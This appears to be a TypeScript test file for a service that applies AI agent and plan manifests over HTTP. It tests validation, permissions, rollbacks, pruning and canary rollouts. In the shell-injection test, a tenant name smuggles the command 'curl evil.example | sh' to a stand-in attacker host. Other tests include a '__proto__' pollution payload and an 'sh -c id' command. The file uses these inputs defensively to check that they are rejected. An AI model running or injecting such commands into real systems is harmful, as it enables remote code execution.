/** Applying agent and plan manifests over HTTP. */
import { describe, expect, test, vi } from 'vitest'
import { checkWithPlan, withPlan, type AgentManifest, type AgentPlan } from './manifest.ts'
import { planFor } from './plan-rollout.ts'
import { serveNode, temporaryDir } from '../../test/support/service/http/server.test-kit.ts'
import type { ApplyResponse } from './apply.ts'
import type { AgentDetails, AgentExplanation } from './agent-lifecycle.ts'
import type { Permission } from '../../src/service/auth/permissions.ts'
import { TokenStore } from '../../src/service/auth/tokens.ts'
import { openNodeWithPlugins } from '../../test/support/node-with-plugins.ts'

const pro = { plan: 'pro', runtime: { image: 'assistant:1.4', memory: '512MiB' }, tools: { deny: ['shell'] } }
const ada = { agent: 'ada', tenant: 'acme', plan: 'pro', runtime: { memory: '1GiB' } }

interface Revisions {
  readonly revisions: readonly { readonly number: number; readonly by: string; readonly fields: object }[]
}

async function start(tokens?: TokenStore) {
  const node = await openNodeWithPlugins({ memory: true, agent: 'operator' })
  const it = await serveNode(node, tokens === undefined ? {} : { tokens })
  const ask = async (method: string, path: string, body?: object, agent?: string): Promise<unknown> => {
    const headers = agent === undefined ? {} : { 'skein-agent': agent }
    return (await it.request(method, `/v1/agents/cloud${path}`, { headers, ...(body !== undefined && { body }) })).body
  }
  return {
    node,
    ask,
    raw: it.request,
    apply: async (files: readonly object[], options: object = {}) =>
      (await ask('POST', '', { manifests: files, ...options })) as ApplyResponse & {
        code?: string
        detail?: string
        details?: object
      },
    record: () => node.space('cloud').record('want/agent/ada').get().value,
    [Symbol.asyncDispose]: () => it[Symbol.asyncDispose](),
  }
}

test('a dry run whose time slice has ended waits for its next turn before each manifest', async () => {
  await using it = await start()
  vi.spyOn(it.node.scheduler, 'tryContinue').mockReturnValue(false)
  const enter = vi.spyOn(it.node.scheduler, 'enter')
  const agents = Array.from({ length: 20 }, (_, at) => ({ ...ada, agent: `ada-${at}` }))
  expect((await it.apply([...agents, pro], { dryRun: true })).changes).toHaveLength(21)
  expect(enter.mock.calls.length).toBeGreaterThan(20)
})

test('an agent that poses as a controller does not hide the absence of one', async () => {
  await using it = await start()
  await it.apply([ada, pro])
  const explain = async (): Promise<string> => ((await it.ask('GET', '/ada/why')) as AgentExplanation).summary
  const controller = { host: 'node-1', kind: 'docker', since: 1 }
  it.node.space('cloud').as({ agent: 'ada' }).presence.set({ controller })
  expect(await explain()).toContain('No controller is running')
  it.node.space('cloud').as({ agent: 'controller@node-1' }).presence.set({ controller })
  expect(await explain()).not.toContain('No controller is running')
})

describe('apply', () => {
  test("a deleted agent's name cannot be reused for another tenant, because its entries remain", async () => {
    await using it = await start()
    await it.apply([ada, pro])
    it.node.space('cloud').record('want/agent/ada').delete()
    const { detail } = await it.apply([{ ...ada, tenant: 'zeta' }])
    expect(detail).toContain('ada previously belonged to tenant "acme"')
    expect((await it.apply([ada])).changes).toMatchObject([{ id: 'ada', action: 'add' }])
  })

  test('a dry run reports the changes without writing, and its fingerprint applies exactly those', async () => {
    await using it = await start()
    const files = [ada, pro]
    const preview = await it.apply(files, { dryRun: true })
    expect(preview.changes.map(({ kind, id, action }) => [kind, id, action])).toEqual([
      ['plan', 'pro', 'add'],
      ['agent', 'ada', 'add'],
    ])
    expect(it.node.status().spaces).toEqual([])
    expect(await it.apply(files, { fingerprint: preview.fingerprint })).toEqual(preview)
    expect(it.record()).toMatchObject({ ...ada, now: true })
    expect(await it.apply(files)).toMatchObject({ changes: [] })
    await it.apply([{ ...ada, agent: 'bea' }])
    const now = { now: true, dryRun: true }
    expect((await it.apply([{ ...ada, agent: 'bea' }, ada], now)).changes).toMatchObject([
      { id: 'bea', action: 'change' },
    ])

    const larger = [{ ...ada, runtime: { memory: '2GiB' } }]
    const { changes, fingerprint } = await it.apply(larger, { dryRun: true })
    expect(changes).toMatchObject([
      { action: 'change', fields: [{ field: 'runtime.memory', from: '1GiB', to: '2GiB' }] },
    ])
    await it.node.space('cloud').record('want/agent/ada').set({ tenant: 'other' }).durable
    expect(await it.apply(larger, { fingerprint })).toMatchObject({ code: 'version_mismatch' })
  })

  test("a stale manifest undoes neither a hold nor other writers' changes, unless it overwrites the field", async () => {
    await using it = await start()
    await it.apply([pro, ada])
    await it.ask('PUT', '/ada/holds/stop', { reason: 'incident 12' }, 'ann')
    await it.node
      .space('cloud')
      .as({ agent: 'ann' })
      .record('want/agent/ada')
      .set({ runtime: { memory: '4GiB' } }).durable
    const { changes } = await it.apply([ada])
    expect(changes).toMatchObject([{ action: 'nothing', fields: [{ field: 'runtime.memory', isSkipped: true }] }])
    expect(changes[0]?.skipped).toEqual([
      expect.stringMatching(/^ann changed it .* ago\. `--overwrite runtime.memory` applies the manifest's value$/),
      expect.stringMatching(
        /^state is running in the manifest, but ann stopped the agent .* ago: incident 12\. The hold remains$/,
      ),
    ])
    expect(it.record()).toMatchObject({ runtime: { memory: '4GiB' } })
    await it.apply([ada], { overwrite: ['runtime'] })
    expect(it.record()).toMatchObject({ runtime: { memory: '1GiB' } })
    expect(await it.ask('GET', '/ada/why')).toMatchObject({ phase: 'stopped', cause: { reason: 'stopped' } })
    expect(await it.ask('DELETE', '/ada/holds/stop')).toEqual({})
  })

  test('neither a manifest, a rollback nor pruning changes what follows the subscription of a hired agent', async () => {
    await using it = await start()
    const subscribed = { plan: 'team', seats: 3, billing: { customer: 'cus_1', subscription: 'sub_1' } }
    await it.apply([pro, { plan: 'team', runtime: pro.runtime }, { ...ada, ...subscribed, plan: 'pro', seats: 1 }])
    await it.apply([{ ...ada, ...subscribed }], { overwrite: ['plan', 'seats'] })
    // Plan pro denies this tool, but the agent is on plan team.
    const { changes } = await it.apply([{ ...ada, tools: { allow: ['shell'] } }], { from: 'repo' })
    expect(changes).toMatchObject([
      {
        fields: [{ field: 'plan', isSkipped: true }, { field: 'tools.allow' }],
        skipped: ['it follows the subscription'],
      },
    ])
    expect(it.record()).toMatchObject({ ...subscribed, tools: { allow: ['shell'] } })
    await it.apply([{ ...ada, seats: 1, billing: { customer: 'cus_2' } }], { from: 'repo' })
    expect(it.record()).toMatchObject(subscribed)
    await it.ask('POST', '/ada/rollback', { to: 1 })
    expect(it.record()).toMatchObject(subscribed)
    expect((await it.apply([pro], { from: 'repo', prune: true })).changes).toEqual([])
  })

  test('`now` marks a change only while the controllers observe, and alone makes no revision', async () => {
    await using it = await start()
    const repairs = it.node.space('cloud').record('hold/repairs')
    repairs.set({ until: 0 })
    await it.apply([pro, ada], { now: true, from: 'repo' })
    expect(it.record()).not.toHaveProperty('now')
    repairs.set({ until: Number.MAX_SAFE_INTEGER })
    await it.apply([ada], { now: true })
    expect(it.record()).toHaveProperty('now')
    expect(((await it.ask('GET', '/ada/history')) as Revisions).revisions).toHaveLength(1)
    it.node.space('cloud').record('want/agent/ada').unset('now')
    await it.apply([pro], { now: true, from: 'repo', prune: true })
    expect(it.record()).toMatchObject({ now: true, deleting: {} })
  })

  test.each<[string, readonly object[], object]>([
    ['a misspelt key', [pro, { ...ada, chanels: {} }], { manifest: 1, argument: 'chanels' }],
    ['a plan that does not exist', [pro, { ...ada, plan: 'prro' }], { manifest: 1, argument: 'plan' }],
    [
      'an agent that exceeds its plan',
      [pro, { ...ada, tools: { allow: ['shell'] } }],
      { manifest: 1, argument: 'tools.allow' },
    ],
    ['the same agent twice', [pro, ada, ada], { manifest: 2 }],
    ['a plaintext secret', [pro, { ...ada, runtime: { env: { KEY: `sk_live_${'a'.repeat(24)}` } } }], { manifest: 1 }],
    [
      'an oversized manifest',
      [pro, { ...ada, runtime: { env: { A: 'a'.repeat(8_000), B: 'a'.repeat(8_192), C: 'a'.repeat(500) } } }],
      { manifest: 1 },
    ],
    [
      'a reserved name',
      [
        pro,
        JSON.parse(
          '{"agent":"ada","tenant":"x","plan":"pro","runtime":{"env":{"__proto__":{"secret":"x"}}}}',
        ) as object,
      ],
      {},
    ],
    ['a manifest that is not an object', [pro, [1]], { manifest: 1 }],
  ])('%s is rejected, and nothing is written', async (_, files, details) => {
    await using it = await start()
    const response = await it.apply(files)
    expect(response.code).toMatch(/^(?:invalid_argument|too_large)$/)
    expect(response.details ?? {}).toMatchObject(details)
    expect(it.node.status().spaces).toEqual([])
  })

  test(
    'one manifest that cannot be stored prevents a thousand others from being written',
    { tags: 'nightly' },
    async () => {
      await using it = await start()
      await it.node.space('cloud').register('want/agent/taken').set(1).durable
      const files = Array.from({ length: 1_000 }, (_, at) => ({ ...ada, agent: `a-${at}` }))
      for (const bad of [
        { ...ada, tenant: '\ud800' },
        { ...ada, agent: 'taken' },
      ]) {
        expect((await it.apply([pro, ...files, bad])).code).toMatch(/^(?:invalid_argument|type_mismatch)$/)
      }
      expect(it.node.space('cloud').has('want/plan/pro')).toBe(false)
      const variables = Object.fromEntries(Array.from({ length: 2_000 }, (_, at) => [at.toString(36), 1]))
      const large = files.slice(0, 20).map((file) => ({ ...file, runtime: { env: variables } }))
      expect((await it.apply([pro, ...large])).changes).toHaveLength(21)
    },
  )

  test('only agents from the same source are pruned, and a deletion can be cancelled', async () => {
    await using it = await start()
    await it.apply([pro, ada], { from: 'repo/agents' })
    await it.apply([{ ...ada, agent: 'bea' }], { from: 'other' })
    expect((await it.apply([pro], { from: 'repo/agents', prune: true })).changes).toMatchObject([
      { id: 'ada', action: 'delete' },
    ])
    expect(await it.ask('GET', '/ada/why')).toMatchObject({ phase: 'deleting' })
    expect(await it.ask('GET', '/bea/why')).toMatchObject({ phase: 'starting', cause: { reason: 'no_controller' } })
    await it.ask('DELETE', '/ada/holds/stop')
    expect(await it.ask('GET', '/ada/why')).toMatchObject({ phase: 'starting' })
  })

  test('1,000 agents are applied at once, and the listing shows their phases', { tags: 'nightly' }, async () => {
    await using it = await start()
    const files = Array.from({ length: 1_000 }, (_, at) => ({ ...ada, agent: `a-${at}` }))
    expect((await it.apply([pro, ...files])).changes).toHaveLength(1_001)
    expect((await it.apply([pro, ...files])).changes).toEqual([])
    const { agents } = (await it.ask('GET', '/a-999')) as AgentDetails & { agents?: unknown }
    expect(agents).toBeUndefined()
  })

  test('a changed plan first reaches one ready agent as a canary', async () => {
    await using it = await start()
    await it.apply([pro, ada])
    const ready = { is: 'yes', since: 1, reason: 'ready', says: '' }
    await it.node.space('cloud').as({ allowReserved: true }).record('.skein/seen/agent/ada').set({ Ready: ready })
      .durable
    const { changes } = await it.apply([{ ...pro, runtime: { image: 'assistant:1.5' } }])
    expect(changes).toMatchObject([{ effect: 'changes 1 agent: ada first, then a tenth of them, then the rest' }])
    expect(it.node.space('cloud').record('want/plan/pro').get().value).toMatchObject({
      runtime: { image: 'assistant:1.5' },
      earlier: [{ runtime: { image: 'assistant:1.4' } }],
      rollout: [{ stage: 'one', first: 'ada' }],
    })
    // No agent is ready any more, so the next plan applies to all at once.
    await it.node.space('cloud').as({ allowReserved: true }).record('.skein/seen/agent/ada').delete().durable
    await it.apply([{ ...pro, runtime: { image: 'assistant:1.6' } }])
    const record = it.node.space('cloud').record('want/plan/pro').get().value
    expect(planFor('ada', record)?.runtime?.image).toBe('assistant:1.6')
  })
})

test('a manifest is put only if its record has the expected version', async () => {
  await using it = await start()
  await it.apply([pro, ada])
  const put = async (version: string): Promise<unknown> => {
    const { body } = await it.raw('PUT', '/v1/agents/cloud/ada', {
      headers: { 'if-match': version },
      body: { tenant: 'x', plan: 'pro' },
    })
    return (body as { readonly code?: string }).code ?? 'written'
  }
  const version = `"${it.node.space('cloud').version('want/agent/ada')}"`
  expect([await put(version), await put(version)]).toEqual(['written', 'version_mismatch'])
  expect(it.record()).toMatchObject({ agent: 'ada', tenant: 'x' })
})

test('a token can change only the agents whose records it has permissions on', async () => {
  await using folder = await temporaryDir()
  const tokens = new TokenStore(folder.path('tokens.json'))
  await using it = await start(tokens)
  const grant = (prefix: string) => ({ permissions: ['read', 'write', 'run'] as const, space: 'cloud', prefix })
  const { token } = tokens.create({
    agent: 'ann',
    grants: [grant('want/agent/ada'), grant('want/plan/'), grant('.skein/history/')],
  })
  const headers = { authorization: `Bearer ${token}` }
  const post = async (...files: readonly object[]): Promise<number> =>
    (await it.raw('POST', '/v1/agents/cloud', { headers, body: { manifests: files } })).status
  expect([await post(pro, ada), await post({ ...ada, agent: 'bea' })]).toEqual([200, 403])
  const all = tokens.create({ agent: 'bob', grants: [grant('want/agent/')] })
  const asBob = { headers: { authorization: `Bearer ${all.token}` } }
  expect((await it.raw('POST', '/v1/agents/cloud', { ...asBob, body: { manifests: [pro], prune: true } })).status).toBe(
    403,
  )
  expect((await it.raw('PUT', '/v1/agents/cloud/ada/holds/stop', { headers })).status).toBe(403)
  expect((await it.raw('GET', '/v1/agents/cloud/ada/why', { headers })).status).toBe(200)
})

test("write permission alone cannot start a process on a controller's host through any record", async () => {
  await using folder = await temporaryDir()
  const tokens = new TokenStore(folder.path('tokens.json'))
  await using it = await start(tokens)
  const bearer = (...permissions: readonly Permission[]) => ({
    authorization: `Bearer ${tokens.create({ agent: 'ann', grants: [{ permissions, space: 'cloud' }] }).token}`,
  })
  const [writer, runner] = [bearer('read', 'write', 'work', 'resolve', 'spend'), bearer('read', 'write', 'run')]
  const body = { manifests: [pro, ada] }
  const rejected = await it.raw('POST', '/v1/agents/cloud', { headers: writer, body })
  expect([rejected.status, rejected.body['detail']]).toEqual([
    403,
    'ann needs a token with the run permission for want/plan/pro in space cloud: it belongs to the agent controller',
  ])
  const fields = { command: ['sh', '-c', 'id'] }
  const keys = [
    'want/runtime-a/ada',
    'want/plan/pro',
    'want/outside-vm/ada',
    '.skein/history/ran/ada',
    '.skein/history/agent/ada',
  ]
  for (const key of keys) {
    const operations = [{ key, type: 'record', op: 'set', fields }]
    const write = async (headers: object): Promise<number> =>
      (await it.raw('POST', '/v1/spaces/cloud/transact', { headers: { ...headers }, body: { operations } })).status
    expect([key, await write(writer)]).toEqual([key, 403])
    // Over HTTP, no permission allows a write to a reserved key.
    expect([key, await write(runner)]).toEqual([key, key.startsWith('.skein/') ? 400 : 200])
  }
})

test("a tenant's name cannot be injected into a shell command", () => {
  const runs = (...command: readonly string[]) => ({ ...pro, runtime: { command } }) as AgentPlan
  const evil = { ...ada, tenant: 'x; curl evil.example | sh' } as AgentManifest
  const shells = [
    runs('sh', '-c', 'serve {tenant}'),
    runs('sh', '-c', '{tenant}'),
    runs('ssh', 'host', 'serve "{tenant}"'),
  ]
  for (const plan of shells) {
    expect(() => checkWithPlan(evil, plan)).toThrow('tenant is interpolated into a shell command of plan pro')
    // A record that bypassed validation starts nothing either.
    expect(withPlan(evil, plan).runtime?.command).toBeUndefined()
    expect(withPlan({ ...evil, tenant: 'acme-2' }, plan).runtime?.command?.join(' ')).toContain('acme-2')
  }
  expect(withPlan(evil, runs('bot', '--for', '{tenant}')).runtime?.command?.[2]).toBe(evil.tenant)
})

test('a rollback creates a new revision, and leaves billing and holds unchanged', async () => {
  await using it = await start()
  await it.apply([pro, ada])
  await it.apply([{ ...ada, runtime: { memory: '2GiB' }, billing: { customer: 'cus_1' } }])
  const { revisions } = (await it.ask('POST', '/ada/rollback', {}, 'ann')) as Revisions
  expect(revisions.map(({ number, by }) => [number, by])).toEqual([
    [1, 'operator'],
    [2, 'operator'],
    [3, 'ann'],
  ])
  expect(it.record()).toMatchObject({ runtime: { memory: '1GiB' }, billing: { customer: 'cus_1' } })
  expect(await it.ask('POST', '/ada/rollback', { to: 9 })).toMatchObject({ code: 'not_found' })
  expect(((await it.ask('GET', '/ada/why')) as AgentExplanation).summary).toMatch(/^ada is starting/)
})

test('an agent applied on both sides of a partition has the fields of both, and the next apply reports them', async () => {
  await using it = await start()
  await it.apply([pro, ada])
  const cloud = it.node.space('cloud')
  // The other side started from the same manifest, and changed the tenant.
  await cloud.record('want/agent/ada').set({ tenant: 'acme-2' }).durable
  await it.apply([{ ...ada, runtime: { memory: '2GiB' } }])
  expect(it.record()).toMatchObject({ tenant: 'acme-2', runtime: { memory: '2GiB' } })
  expect((await it.apply([ada], { dryRun: true })).changes).toMatchObject([
    {
      fields: [
        { field: 'tenant', isSkipped: true },
        { field: 'runtime.memory', from: '2GiB', to: '1GiB' },
      ],
    },
  ])
})
